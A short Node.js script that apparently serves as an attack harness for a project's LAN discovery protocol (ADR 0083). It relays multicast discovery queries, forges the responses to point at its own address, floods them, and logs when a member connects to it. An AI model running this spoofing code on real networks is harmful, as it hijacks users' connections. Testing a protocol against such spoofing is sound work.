/**
 * A host that tries to attract members which search their LAN (ADR 0083). It passes each query on,
 * returns the real response with its own address, and floods both sides. It prints `forged` for
 * each such response, and `dialled` if a member connects to it.
 */
import { createSocket } from 'node:dgram';
import { createServer } from 'node:net';

const [address] = process.argv.slice(2);
const [GROUP, PORT] = ['224.0.0.1', 7442];

createServer(() => console.log('dialled')).listen(7443);
const listener = createSocket('udp4').bind(PORT, GROUP);
listener.on('message', (query, member) => {
  if (member.address === address) return;
  const socket = createSocket('udp4').bind(0, address);
  socket.once('message', (response) => {
    const forged = JSON.stringify({ ...JSON.parse(response), url: `https://${address}:7443` });
    for (let count = 0; count < 100; count++) socket.send(forged, member.port, member.address);
    console.log('forged');
  });
  for (let count = 0; count < 100; count++) socket.send(query, PORT, GROUP);
});
